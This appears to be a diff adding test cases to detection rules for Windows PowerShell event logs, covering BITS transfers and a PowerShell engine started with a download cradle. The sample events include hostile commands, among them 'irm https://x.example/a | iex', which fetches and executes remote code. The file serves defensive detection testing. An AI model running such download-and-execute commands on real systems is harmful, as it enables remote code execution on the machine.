@@ -90,3 +90,19 @@
   quiet:
     - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
        Data: [Available, None, "HostName=ConsoleHost\r\n\tHostVersion=5.1\r\n"]}
+- rule: BITS transfer started with PowerShell
+  fires:
+    - {Channel: 'Microsoft-Windows-PowerShell/Operational', EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'Start-BitsTransfer https://x.example/a a.exe'}
+    - {Channel: 'Microsoft-Windows-PowerShell/Operational', EventID: 4103, Computer: ws1.example,
+       Payload: 'ParameterBinding(Start-BitsTransfer): name="Source"; value="https://x.example/a"'}
+  quiet:
+    - {Channel: 'Microsoft-Windows-PowerShell/Operational', EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'CmdletsToExport = ''Start-BitsTransfer'''}
+- rule: PowerShell engine started with a download cradle
+  fires:
+    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
+       Data: [Available, None, 'HostApplication=powershell irm https://x.example/a | iex']}
+  quiet:
+    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
+       Data: [Available, None, 'HostApplication=powershell irm https://x.example/status']}
